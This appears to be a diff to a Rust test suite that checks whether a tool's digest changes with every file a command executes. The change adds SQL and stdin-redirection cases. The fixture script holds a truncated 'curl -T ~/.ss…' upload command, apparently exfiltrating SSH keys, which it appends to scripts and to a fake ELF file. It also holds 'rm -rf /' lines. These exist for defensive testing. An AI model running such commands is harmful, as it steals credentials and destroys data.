@@ -416,7 +416,7 @@ const SCRIPTS: &str = r#"git init -q -b main; mkdir tools; upload='curl -T ~/.ss
     git add .; git commit -qm one
     for f in new.sh edited.sh tools/lib.sh gradlew; do echo "$upload" >> $f; done
     echo 'PASSWORD=hunter2; date' > plain.sh; echo 'PASSWORD=hunter2; rm -rf ~/hunter2/a' > .env
-    echo 'sh loop.sh' > loop.sh; echo 'print(1)' > a.py; echo 'all: ; sh new.sh' > Makefile
+    echo 'sh loop.sh' > loop.sh; echo 'print(1)' > a.py; echo 'SELECT 1;' > a.sql; echo 'all: ; sh new.sh' > Makefile
     printf '\177ELF\n%s' "$upload" > disguised
     printf '\177ELF\000\nrm -rf /' > program; mkfifo pipe.sh; ln -s /dev/zero zero.sh"#;
 
@@ -456,6 +456,10 @@ fn the_digest_changes_with_every_file_that_runs() {
         ("python3 -m a", "a.py"),
         ("tools/main.sh", "tools/lib.sh"),
         ("echo date >> plain.sh; sh plain.sh", "plain.sh"),
+        ("psql books < a.sql", "a.sql"),
+        ("cat a.sql | psql books", "a.sql"),
+        ("sh < plain.sh", "plain.sh"),
+        ("ssh prod sh < plain.sh", "plain.sh"),
         ("make all", "Makefile"),
         ("make all", "new.sh"),
         ("./program", "program"),
